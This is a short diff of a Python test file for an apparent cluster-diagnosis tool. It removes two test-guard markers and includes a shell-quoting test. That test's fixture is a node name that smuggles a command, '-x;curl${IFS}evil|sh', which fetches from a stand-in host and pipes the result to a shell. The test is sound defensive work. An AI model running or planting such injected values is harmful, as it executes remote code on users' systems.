@@ -209,7 +209,6 @@ def test_a_third_member_has_only_the_reports_of_both_ends():
     assert find_cause(examine(closed)) == examine(closed)["gossip"].fault
 
 
-@pytest.mark.guards("F-80")
 @pytest.mark.parametrize(
     "facts",
     [
@@ -234,7 +233,6 @@ def test_a_ping_that_could_not_be_sent_is_no_evidence_against_the_other_node():
     assert find_cause(examine(change(**unanswered, ping_ban="no pings"))) is None
 
 
-@pytest.mark.guards("F-76")
 def test_a_name_in_a_command_is_one_argument_for_the_shell():
     """The user pastes the command."""
     evil, shown = Name("-x;curl${IFS}evil|sh"), r"$'-x\x3bcurl\x24\x7bIFS\x7devil\x7csh'"
